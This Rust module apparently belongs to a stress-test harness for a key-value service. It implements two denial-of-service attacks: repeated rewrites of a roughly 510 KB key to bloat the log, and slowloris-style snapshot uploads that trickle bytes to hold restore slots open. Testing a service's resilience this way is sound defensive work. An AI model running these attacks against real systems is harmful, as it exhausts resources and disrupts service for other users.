//! Attacks with writes that are large or never finish.

use std::io::Write;
use std::time::Duration;

use anyhow::Result;

use super::AttackTarget;

/// Just below the maximum size of a KV value.
const VALUE_BYTES: usize = 510_000;
/// Number of clients that write the key.
const WRITERS: u8 = 4;
/// Number of concurrent uploads.
const UPLOADS: u8 = 4;
/// Delay between two bytes of an upload.
const BETWEEN: Duration = Duration::from_millis(500);

/// Rewrites one large key, so that the log grows while the state does not.
pub(super) fn large_key(target: &AttackTarget) -> Result<u64> {
    Ok(target.run_clients(WRITERS, |client, iteration| {
        let mut value = vec![b'x'; VALUE_BYTES];
        value[..8].copy_from_slice(&iteration.to_be_bytes());
        target.send_request(client, "PUT", "/v1/kv/large", &value)
    }))
}

/// Starts restores that occupy a slot and never finish.
pub(super) fn slow_upload(target: &AttackTarget) -> Result<u64> {
    Ok(target.run_clients(UPLOADS, |client, _| {
        let mut stream = target.connect(client, target.http)?;
        stream.write_all(b"PUT /v1/snapshot HTTP/1.1\r\nHost: localhost\r\nContent-Length: 1000000\r\n\r\n\x1f\x8b")?;
        while target.time_left().is_some() {
            std::thread::sleep(BETWEEN);
            stream.write_all(b"\0")?;
        }
        Ok(())
    }))
}
